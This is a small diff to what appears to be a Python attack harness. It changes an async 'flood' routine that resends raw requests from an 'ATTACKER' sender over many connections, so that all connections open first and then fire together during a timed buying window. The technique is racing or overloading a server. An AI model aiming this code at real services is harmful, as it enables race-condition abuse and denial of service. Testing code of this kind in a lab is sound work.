@@ -39,10 +39,13 @@ def raw(target: str, *headers: str, body: bytes = b"", sender: str = ATTACKER) -
 async def flood(url: URL, requests: list[bytes]) -> AsyncIterator[None]:
     """Repeat each request on its own connection during the block."""
 
+    started = asyncio.Event()
+
     async def repeat(request: bytes, connected: asyncio.Event) -> None:
         while True:
             reader, writer = await asyncio.open_connection(url.host, url.port)
             connected.set()
+            await started.wait()
             with closing(writer):
                 try:
                     while True:
@@ -55,10 +58,11 @@ async def flood(url: URL, requests: list[bytes]) -> AsyncIterator[None]:
                     writer.transport.abort()
 
     async with asyncio.timeout(BUYING_S), asyncio.TaskGroup() as group:
-        events = [asyncio.Event() for _ in requests]
-        tasks = [group.create_task(repeat(*pair)) for pair in zip(requests, events, strict=True)]
-        for event in events:
-            await event.wait()
+        tasks = []
+        for request in requests:  # one at a time, because the listen backlog would overflow
+            tasks.append(group.create_task(repeat(request, connected := asyncio.Event())))
+            await connected.wait()
+        started.set()
         yield
         for task in tasks:
             task.cancel()
